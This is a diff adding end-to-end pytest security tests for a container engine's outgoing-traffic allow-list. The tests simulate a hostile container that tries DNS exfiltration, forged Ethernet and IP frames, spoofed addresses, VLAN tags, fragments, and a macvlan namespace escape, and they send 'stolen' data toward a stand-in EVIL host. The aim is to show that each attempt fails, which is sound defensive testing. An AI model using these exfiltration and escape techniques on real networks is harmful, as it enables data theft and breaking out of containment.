@@ -1,0 +1,431 @@
+"""Allow-lists for outgoing traffic, as their users and as hostile containers see them.
+
+Most attacks use sockets that the test opens in a container's network namespace, which is all that NET_RAW would give.
+"""
+
+from __future__ import annotations
+
+import contextlib
+import itertools
+import json
+import os
+import signal
+import socket
+import struct
+import subprocess
+import threading
+from collections.abc import Iterator
+from pathlib import Path
+
+import dnslib
+import pytest
+
+from tests.e2e.conftest import clear
+from tests.e2e.security.test_user_namespaces import BASE, copy_of_etc
+from tests.support.clients.cli_plugins import install_cli_plugins
+from tests.support.clients.compose import install_plugin
+from tests.support.engine import Engine
+from tests.support.guides import Guide
+from tests.support.network.internet import (
+    CDN,
+    EVIL,
+    EVIL6,
+    GOOD,
+    GOOD6,
+    HOST_ADDRESS6,
+    METADATA,
+    METADATA6,
+    NAME_SERVER,
+    Internet,
+    engine_with_internet,
+    socket_of,
+)
+from tests.support.network.neighbour_host import HOST_ADDRESS, Neighbour, standing_in
+from tests.support.processes import resolvers
+
+pytestmark = pytest.mark.root
+LIST = "example.com:80,*.example.net:443"
+SERVE = "mkdir /www; echo page > /www/index.html; exec httpd -f -p [::]:80 -h /www"
+SOURCE_PORTS = itertools.count(1024)
+IPV4, IPV6 = 0x0800, 0x86DD
+
+
+@pytest.fixture(scope="module")
+def module_internet(tmp_path_factory: pytest.TempPathFactory) -> Iterator[Internet]:
+    config = tmp_path_factory.mktemp("egress") / "daemon.json"
+    config.write_text(json.dumps({"builder": {"egress": ["example.com:80"]}}))
+    ids = f"ishmael:{BASE}:{1 << 20}\n"
+    etc = copy_of_etc(config.with_name("etc"), subuid=ids, subgid=ids)
+    with engine_with_internet(f"--config-file={config}", etc=etc) as internet:
+        yield internet
+
+
+@pytest.fixture
+def internet(module_internet: Internet) -> Iterator[Internet]:
+    engine = module_internet.engine
+    module_internet.queries.clear()
+    yield module_internet
+    clear(engine)
+    assert "Traceback" not in engine.log.read_text()
+    assert "judge_" not in engine.in_namespace("nft", "list", "ruleset").stdout
+    assert not list(engine.exec_root.glob("egress/*"))
+
+
+@pytest.fixture
+def engine(internet: Internet) -> Engine:
+    return internet.engine
+
+
+class Box:
+    """A running container with a web server, and what code in it can do."""
+
+    def __init__(self, engine: Engine, name: str, egress: str, network: str = "bridge", *options: str) -> None:
+        restriction = ("--security-opt", f"egress={egress}") if egress else ()
+        engine.cli(
+            "run", "-d", "--name", name, "--network", network, *restriction, *options, "busybox", "sh", "-c", SERVE
+        )
+        details = engine.json(f"/containers/{name}/json")
+        self.pid = details["State"]["Pid"]
+        endpoint = details["NetworkSettings"]["Networks"][network]
+        self.address, self.address6 = endpoint["IPAddress"], endpoint["GlobalIPv6Address"]
+        self.gateway, self.gateway6 = endpoint["Gateway"], endpoint["IPv6Gateway"]
+        self.mac = bytes.fromhex(endpoint["MacAddress"].replace(":", ""))
+        engine.wait_for(lambda: self.reaches("127.0.0.1", 80))
+
+    def socket(self, address: str, kind: int = socket.SOCK_DGRAM) -> socket.socket:
+        return socket_of(self.pid, socket.AF_INET6 if ":" in address else socket.AF_INET, kind)
+
+    def reaches(self, address: str, port: int) -> bool:
+        """Whether a connection is accepted. A refusal must be explicit: a timeout fails the test."""
+        with self.socket(address, socket.SOCK_STREAM) as client, contextlib.suppress(ConnectionRefusedError):
+            client.connect((address, port))
+            return True
+        return False
+
+    def send(self, data: bytes, address: str, port: int = 9) -> None:
+        with self.socket(address) as sender:
+            sender.sendto(data, (address, port))
+
+    def ask(self, query: bytes) -> dnslib.DNSRecord:
+        with self.socket("127.0.0.11") as client:
+            client.sendto(query, ("127.0.0.11", 53))
+            return dnslib.DNSRecord.parse(client.recv(4096))
+
+    def resolve(self, name: str) -> list[str]:
+        replies = [self.ask(dnslib.DNSRecord.question(name, kind).pack()) for kind in ("A", "AAAA")]
+        return [str(record.rdata) for reply in replies for record in reply.rr if record.rtype == reply.q.qtype]
+
+    def run(self, command: str) -> str:
+        """Run a program of the machine in its network namespace, as with NET_ADMIN."""
+        arguments = ["nsenter", f"--net=/proc/{self.pid}/ns/net", *command.split()]
+        return subprocess.run(arguments, capture_output=True, text=True, check=True).stdout
+
+    def inject(self, frame: bytes) -> None:
+        with socket_of(self.pid, socket.AF_PACKET, socket.SOCK_RAW) as raw:
+            raw.bind(("eth0", 0))
+            raw.send(frame)
+
+    def gateway_mac(self) -> bytes:
+        self.reaches(self.gateway, 1)
+        return bytes.fromhex(self.run(f"ip neighbour show {self.gateway}").split()[4].replace(":", ""))
+
+
+def frame(to_mac: bytes, from_mac: bytes, source: str, target: str, data: bytes, *, tag: bytes = b"") -> bytes:
+    """Return an Ethernet frame with a UDP datagram to port 9. Each has a flow of its own."""
+    udp = struct.pack(">HHHH", next(SOURCE_PORTS), 9, 8 + len(data), 0) + data
+    if ":" in source:
+        addresses = socket.inet_pton(socket.AF_INET6, source) + socket.inet_pton(socket.AF_INET6, target)
+        udp = udp[:6] + checksum(addresses + struct.pack(">II", len(udp), 17) + udp) + udp[8:]
+        return to_mac + from_mac + tag + struct.pack(">HIHBB", IPV6, 6 << 28, len(udp), 17, 64) + addresses + udp
+    start = struct.pack(">BBHIBB", 0x45, 0, 20 + len(udp), 0, 64, 17)
+    addresses = socket.inet_aton(source) + socket.inet_aton(target)
+    return to_mac + from_mac + tag + IPV4.to_bytes(2) + start + checksum(start + addresses) + addresses + udp
+
+
+def checksum(data: bytes) -> bytes:
+    return (0xFFFF - int.from_bytes(data + b"\0" * (len(data) % 2)) % 0xFFFF).to_bytes(2)
+
+
+def why(engine: Engine, name: str) -> str:
+    return " ".join(engine.replay("why", name).stdout.split())
+
+
+def test_the_guide(engine: Engine, tmp_path: Path) -> None:
+    """WIN-39: a Compose file with a list, `docker why`, and learning a list."""
+    install_plugin(engine)
+    install_cli_plugins(engine)
+    with Guide("guides/egress.md", tmp_path) as guide:
+        guide.run(engine)
+
+
+def test_only_what_is_listed_is_reached_in_both_families(engine: Engine, internet: Internet) -> None:
+    """WIN-39: names, CNAMEs, addresses and ranges; neighbours and published ports; refusals in `why`."""
+    engine.cli("network", "create", "--ipv6", "dual")
+    peer = Box(engine, "peer", "none", "dual")
+    box = Box(engine, "box", f"{LIST},203.0.113.64/28:8080,[{EVIL6}]:8000-8100", "dual", "-p", "8090:80")
+    assert not box.reaches(GOOD, 80)
+    assert box.resolve("Example.COM") == [GOOD, GOOD6]
+    assert box.resolve("www.example.net") == [CDN]
+    assert box.resolve("peer") == [peer.address, peer.address6]
+    assert box.resolve("example.org") == box.resolve("example.net") == box.resolve("notexample.com") == []
+    allowed = {(GOOD, 80), (GOOD6, 80), (CDN, 443), (EVIL, 8080), (EVIL6, 8080)}
+    targets = [(address, port) for address in (GOOD, GOOD6, CDN, EVIL, EVIL6) for port in (80, 443, 8080)]
+    assert {target for target in targets if box.reaches(*target)} == allowed
+    assert box.reaches(peer.address, 80)
+    assert box.reaches(peer.address6, 80)
+    assert not peer.reaches(GOOD, 80)
+    assert Neighbour(internet.namespace).fetch(f"http://{HOST_ADDRESS}:8090/") == "page\n"
+    with box.socket(EVIL) as client, pytest.raises(ConnectionRefusedError):
+        client.connect((EVIL, 443))
+        client.send(b"hello")
+        client.recv(1)
+    for _ in range(12):
+        box.reaches(GOOD, 443)
+    engine.cli("kill", "box")
+    assert "tried to reach example.com:443 14 times" in why(engine, "box")
+    assert "tried to look up example.org 2 times" in why(engine, "box")
+
+
+def test_the_host_and_the_metadata_service_need_an_entry_of_their_own(engine: Engine) -> None:
+    """WIN-39: neither a range nor a name that resolves to them (DNS rebinding) opens them."""
+    engine.cli("network", "create", "--ipv6", "dual")
+    free = Box(engine, "free", "", "dual", "-p", "8091:80")
+    box = Box(engine, "box", f"*.example.net:*,0.0.0.0/0:*,[::/0]:*,{HOST_ADDRESS}:8080", "dual")
+    for name in ("host", "gateway", "metadata"):
+        assert box.resolve(f"{name}.example.net")
+    protected = [HOST_ADDRESS, HOST_ADDRESS6, box.gateway, box.gateway6, "172.17.0.1", METADATA, METADATA6]
+    assert [address for address in protected if free.reaches(address, 80)] == protected
+    assert [address for address in protected if box.reaches(address, 80)] == []
+    assert not box.reaches(HOST_ADDRESS, 8091)
+    assert box.reaches(HOST_ADDRESS, 8080)
+    assert box.reaches(EVIL, 80)
+
+
+def test_dns_carries_nothing_out(engine: Engine, internet: Internet) -> None:
+    """WIN-39: no other name server, and no data in names, in their case, or in the rest of an allowed query."""
+    box = Box(engine, "box", LIST)
+    stuffed = dnslib.DNSRecord.question("eXaMpLe.CoM")
+    stuffed.add_ar(dnslib.EDNS0(udp_len=4096, opts=[dnslib.EDNSOption(65001, b"stolen")]))
+    stuffed.add_ar(dnslib.RR("stolen.example.org", dnslib.QTYPE.TXT, rdata=dnslib.TXT("stolen")))
+    with internet.tap() as frames:
+        box.send(dnslib.DNSRecord.question("stolen.example.org").pack(), NAME_SERVER, 53)
+        assert not box.reaches(NAME_SERVER, 53)
+        names = ("stolen.example.org", "stolen.example.com", "example.com.stolen.org", [b"stolen.example", b"net"])
+        for name in names:
+            query = dnslib.DNSRecord(q=dnslib.DNSQuestion(dnslib.DNSLabel(name), dnslib.QTYPE.TXT))
+            assert box.ask(query.pack()).header.rcode == dnslib.RCODE.NXDOMAIN
+        with box.socket("127.0.0.11", socket.SOCK_STREAM) as client:
+            client.connect(("127.0.0.11", 53))
+            packet = dnslib.DNSRecord.question("stolen.example.org").pack()
+            client.sendall(len(packet).to_bytes(2) + packet)
+            assert dnslib.DNSRecord.parse(client.recv(512)[2:]).header.rcode == dnslib.RCODE.NXDOMAIN
+        reply = box.ask(stuffed.pack() + b"stolen")
+    assert (reply.header.id, str(reply.q.qname), reply.a.ttl) == (stuffed.header.id, "eXaMpLe.CoM.", 3600)
+    assert b"stolen" not in frames
+    (query,) = internet.queries
+    assert b"\x07example\x03com\x00" in query
+
+
+def attack(box: Box, peer: Box, internet: Internet) -> dict[str, bool]:
+    """Try every way to get a datagram to the internet or to the host, and return whether each has worked."""
+    router, other_mac = box.gateway_mac(), bytes.fromhex("020000000066")
+    unused = f"{box.address.rpartition('.')[0]}.200"
+    attacks = {
+        "plain": (router, box.mac, box.address, EVIL),
+        "plain6": (router, box.mac, box.address6, EVIL6),
+        "unused source": (router, box.mac, unused, EVIL),
+        "source of the peer": (router, box.mac, peer.address, EVIL),
+        "source6 of the peer": (router, box.mac, peer.address6, EVIL6),
+        "link-local source": (router, box.mac, "fe80::66", box.gateway6),
+        "other mac": (router, other_mac, box.address, EVIL),
+        "peer as router": (peer.mac, box.mac, box.address, EVIL),
+        "host": (router, box.mac, box.address, box.gateway),
+        "host6": (router, box.mac, box.address6, box.gateway6),
+        "broadcast": (b"\xff" * 6, box.mac, box.address, "255.255.255.255"),
+        "multicast6": (bytes.fromhex("333300000001"), box.mac, box.address6, "ff02::1"),
+        # The peer would quote the datagram in an ICMP error to its forged source.
+        "peer as mirror": (peer.mac, box.mac, EVIL, peer.address),
+        "mac and source of the peer": (router, peer.mac, peer.address, EVIL),
+    }
+    with standing_in(internet.engine.name):
+        host_service = socket.socket(socket.AF_INET6, socket.SOCK_DGRAM)
+    with host_service, internet.tap() as frames:
+        host_service.bind(("::", 9))
+        for name, arguments in attacks.items():
+            box.inject(frame(*arguments, f"<{name}>".encode()))
+        box.inject(frame(router, box.mac, box.address, EVIL, b"<vlan>", tag=bytes.fromhex("81000000")))
+        for name, address in (("fragments", EVIL), ("fragments6", EVIL6)):
+            box.send(f"<{name}>".encode() * 400, address)
+        with contextlib.suppress(BlockingIOError):
+            while True:
+                frames += host_service.recv(65535, socket.MSG_DONTWAIT)
+    return {name: f"<{name}>".encode() in frames for name in (*attacks, "vlan", "fragments", "fragments6")}
+
+
+def test_forged_packets_get_nowhere(engine: Engine, internet: Internet) -> None:
+    """WIN-39: forged IP and MAC addresses, a neighbour as a router, fragments, VLAN tags, IPv6."""
+    engine.cli("network", "create", "--ipv6", "dual")
+    peer = Box(engine, "peer", "", "dual", "--sysctl", "net.ipv4.ip_forward=1")
+    box, free = Box(engine, "box", LIST, "dual"), Box(engine, "free", "", "dual")
+    for container in (peer, box, free):  # Neighbour discovery would delay the first packets.
+        assert container.reaches(peer.address6, 80)
+        for address in (EVIL, EVIL6):
+            container.reaches(address, 80)
+    for value in (1, 0):  # With br_netfilter, the rules for IP also see frames between containers.
+        settings = (f"net.bridge.bridge-nf-call-{tables}={value}" for tables in ("iptables", "ip6tables"))
+        engine.in_namespace("sysctl", "--ignore", *settings)
+        assert [name for name, leaks in attack(box, peer, internet).items() if leaks] == []
+        assert not box.reaches(EVIL, 80)
+        assert not box.reaches(EVIL6, 80)
+    assert [name for name, leaks in attack(free, peer, internet).items() if not leaks] == []
+
+
+def test_net_admin_in_a_user_namespace_does_not_help(internet: Internet) -> None:
+    """WIN-39: it can change its own addresses and rules, but cannot get an interface on one of the host's."""
+    box = Box(internet.engine, "box", LIST, "bridge", "--cap-add", "NET_ADMIN", "--security-opt", "userns=auto")
+    assert (box.resolve("example.com"), box.reaches(GOOD, 80)) == ([GOOD, GOOD6], True)
+    with internet.tap() as frames:
+        for command in (
+            "nft flush ruleset",
+            "ip address add 172.17.0.200/16 dev eth0",
+            f"ip route replace default via {box.gateway} src 172.17.0.200",
+            "ip link set eth0 address 02:00:00:00:00:66",
+        ):
+            box.run(command)
+            box.send(b"stolen", EVIL)
+    assert b"stolen" not in frames
+    uplink = internet.engine.in_namespace("ip", "link", "show", "cable0").stdout.partition(":")[0]
+    assert "link-netns" in box.run("ip link show eth0")  # The listing gives the host's namespace an id.
+    escape = f"ip link add link if{uplink} name escape link-netnsid 0 type macvlan"
+    with pytest.raises(subprocess.CalledProcessError) as refusal:
+        box.run(f"nsenter --user=/proc/{box.pid}/ns/user {escape}")
+    assert "not permitted" in refusal.value.stderr
+    box.run(escape)  # This is why NET_ADMIN is refused without a user namespace.
+
+
+def test_there_is_no_moment_without_the_list(engine: Engine, internet: Internet) -> None:
+    """WIN-39: neither at the start, nor while `network connect` adds an interface."""
+    engine.cli("network", "create", "second")
+    first_act = ("busybox", "nslookup", "-timeout=1", "-retry=1", "stolen.example.org", NAME_SERVER)
+    box = Box(engine, "box", LIST)
+    done = threading.Event()
+    broadcast = frame(b"\xff" * 6, box.mac, "0.0.0.0", "255.255.255.255", b"stolen")
+
+    def flood() -> None:
+        with socket_of(box.pid, socket.AF_PACKET, socket.SOCK_RAW) as raw:
+            while not done.is_set():
+                with contextlib.suppress(OSError):
+                    raw.sendto(broadcast, ("eth1", 0))
+
+    with standing_in(engine.name):
+        host_service = socket.socket(type=socket.SOCK_DGRAM)
+    with host_service, internet.tap() as frames:
+        host_service.bind(("", 9))
+        engine.cli("run", "--rm", "--security-opt", f"egress={LIST}", *first_act, check=False)
+        flooder = threading.Thread(target=flood)
+        flooder.start()
+        try:
+            engine.cli("network", "connect", "--gw-priority", "1", "second", "box")
+        finally:
+            done.set()
+            flooder.join()
+        with pytest.raises(BlockingIOError):
+            host_service.recv(100, socket.MSG_DONTWAIT)
+    assert b"stolen" not in frames
+    for change in (("network", "disconnect", "bridge", "box"), ("network", "connect", "bridge", "box")):
+        assert box.resolve("example.com")
+        assert (box.reaches(GOOD, 80), box.reaches(EVIL, 80)) == (True, False)
+        engine.cli(*change)
+
+
+def test_it_holds_without_an_engine_and_without_a_ruleset(engine: Engine, internet: Internet) -> None:
+    """WIN-39: a killed engine, a killed resolver, and `nft flush ruleset`."""
+    box, ending = Box(engine, "box", LIST), Box(engine, "ending", LIST)
+    engine.kill()
+    assert box.resolve("example.com")
+    assert (box.reaches(GOOD, 80), box.reaches(EVIL, 80), ending.reaches(EVIL, 443)) == (True, False, False)
+    assert ending.resolve("example.org") == []
+    os.kill(ending.pid, signal.SIGKILL)
+    engine.start()
+    engine.cli("wait", "ending")
+    assert f"tried to reach {EVIL}:443 once" in why(engine, "ending")
+    assert "tried to look up example.org 2 times" in why(engine, "ending")
+    os.kill(resolvers(engine.exec_root)[0], signal.SIGKILL)
+    assert (box.resolve("example.org"), box.resolve("www.example.net")) == ([], [CDN])
+    assert box.reaches(CDN, 443)
+
+    def has_recovered() -> bool:
+        box.resolve("example.com")
+        return engine.cli("exec", "box", "timeout", "1", "nc", GOOD, "80", check=False).returncode == 0
+
+    for is_running in (False, True):
+        if not is_running:
+            engine.kill()
+        with internet.tap() as frames:
+            engine.in_namespace("nft", "flush", "ruleset")
+            box.send(b"stolen", EVIL)
+        assert b"stolen" not in frames
+        if not is_running:
+            engine.start()
+        engine.wait_for(has_recovered)
+        assert not box.reaches(EVIL, 80)
+
+
+def test_the_log_stays_small_under_a_scan(engine: Engine) -> None:
+    """WIN-39: refusals are folded and bounded, and appear while the container runs."""
+    box = Box(engine, "box", "none")
+    for number in range(1, 401):
+        assert not box.reaches(EVIL, number)
+        box.ask(dnslib.DNSRecord.question(f"stolen{'x' * 50}.{number}.example.org").pack())
+    engine.wait_for(lambda: "tried to reach" in why(engine, "box"))
+    engine.cli("kill", "box")
+    details = engine.replay("why", "--all", "--json", "box").stdout
+    assert "stolen" not in details
+    assert "and 96 more" in why(engine, "box")
+
+
+@pytest.mark.parametrize(
+    ("options", "reason"),
+    [
+        ({"NetworkMode": "host"}, "no interface of its own"),
+        ({"Privileged": True}, "privileged"),
+        ({"CapAdd": ["NET_ADMIN"]}, "no user namespace"),
+        ({"SecurityOpt": ["egress=example.com"]}, "is not HOST:PORT"),
+    ],
+)
+def test_what_cannot_be_enforced_is_refused(engine: Engine, options: dict[str, object], reason: str) -> None:
+    body = {"Image": "busybox", "Cmd": ["true"], "HostConfig": {"SecurityOpt": [f"egress={LIST}"], **options}}
+    status, answer = engine.request("POST", "/containers/create", body)
+    assert (status, reason in answer.decode()) == (400, True), answer
+
+
+def test_other_networks_and_shared_namespaces(engine: Engine) -> None:
+    """WIN-39: a network that bypasses the firewall is refused, and a container that joins gets the same list."""
+    engine.cli("network", "create", "-d", "macvlan", "-o", "parent=cable0", "--subnet", "192.0.2.0/24", "wire")
+    Box(engine, "box", LIST)
+    restricted = ("--security-opt", f"egress={LIST}")
+    engine.cli("create", "--name", "early", "--network", "later", *restricted, "busybox", "true")
+    engine.cli("network", "create", "-d", "macvlan", "--subnet", "192.0.3.0/24", "-o", "parent=docker0", "later")
+    for command in (
+        ("network", "connect", "wire", "box"),
+        ("create", "--network", "wire", *restricted, "busybox", "true"),
+        ("start", "early"),
+        ("create", "--network", "container:box", *restricted, "busybox", "true"),
+        ("create", "--network", "container:box", "--privileged", "busybox", "true"),
+        ("create", "--pid", "container:box", "busybox", "true"),
+    ):
+        assert "the egress list cannot be enforced" in engine.cli(*command, check=False).stderr, command
+    script = f"wget -qO- http://example.com/; wget -qO- http://{EVIL}/"
+    joined = engine.cli("run", "--network", "container:box", "busybox", "sh", "-c", script, check=False)
+    assert (joined.stdout, "Connection refused" in joined.stderr) == ("hello\n", True)
+
+
+def test_steps_of_builds_have_the_list_of_the_builder(engine: Engine, tmp_path: Path) -> None:
+    """WIN-39: `builder.egress` in daemon.json."""
+    step = f"wget -qO- http://example.com/ && ! wget -qO- http://example.org/ && ! wget -qO- http://{EVIL}/"
+    (tmp_path / "Dockerfile").write_text(f"FROM busybox\nRUN {step}\n")
+    built = engine.cli("build", "--no-cache", str(tmp_path))
+    assert f"egress: tried to reach {EVIL}:80 once" in built.stdout + built.stderr
+    assert f"tried to reach {EVIL}:80 once" in engine.replay("log").stdout
+    refused = engine.cli("build", "--no-cache", "--network", "host", str(tmp_path), check=False)
+    assert "the egress list cannot be enforced" in refused.stderr
